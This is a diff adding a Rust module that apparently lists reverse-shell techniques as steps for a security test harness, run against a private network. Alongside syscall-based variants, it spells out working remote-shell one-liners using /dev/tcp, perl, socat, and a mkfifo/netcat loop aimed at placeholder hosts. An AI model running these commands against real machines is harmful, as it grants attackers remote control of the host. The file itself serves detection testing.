@@ -1,0 +1,27 @@
+//! Ways to connect a shell to the network. `way remote` provides the other end, in a private network.
+
+use crate::harness::attack_steps::{AttackStep, step};
+
+const REDIRECTED: &str = "Standard stream redirected to a network connection";
+const STARTED: &str = "Shell started on a network connection";
+const RELAY: &str = "Relay tool started with a program to execute";
+const PIPED: &str = "Interactive shell without a terminal";
+
+pub(super) const STEPS: &[AttackStep] = &[
+    step("dup", REDIRECTED, "way remote 'way shell_by dup'"),
+    step("dup2", REDIRECTED, "way remote 'way shell_by dup2'"),
+    step("dup3", REDIRECTED, "way remote 'way shell_by dup3'"),
+    step("fcntl", REDIRECTED, "way remote 'way shell_by fcntl'"),
+    step("fcntl-cloexec", REDIRECTED, "way remote 'way shell_by fcntl_cloexec'"),
+    step("socket", STARTED, "way remote 'way shell_by socket'"),
+    step("accept", STARTED, "way remote 'way shell_by accept'"),
+    step("pidfd-getfd", STARTED, "way remote 'way shell_by pidfd_getfd'"),
+    step("scm-rights", STARTED, "way remote 'way shell_by scm_rights'"),
+    step("io-uring", STARTED, "way remote 'way shell_by io_uring'"),
+    step("socketpair", PIPED, "way remote 'way shell_by socketpair'"),
+    step("dev-tcp", STARTED, "way remote 'busybox sh < /dev/tcp/$HOST/$PORT'"),
+    step("interpreter", STARTED, "way remote 'perl < /dev/tcp/$HOST/$PORT'"),
+    step("socat", RELAY, "way remote 'socat TCP:$HOST:$PORT EXEC:sh'"),
+    step("named-pipe", RELAY, "mkfifo f; way remote 'sh < f | nc -N $HOST $PORT > f'"),
+    step("pipe", PIPED, "way remote 'nc -d $HOST $PORT | busybox sh -i'"),
+];
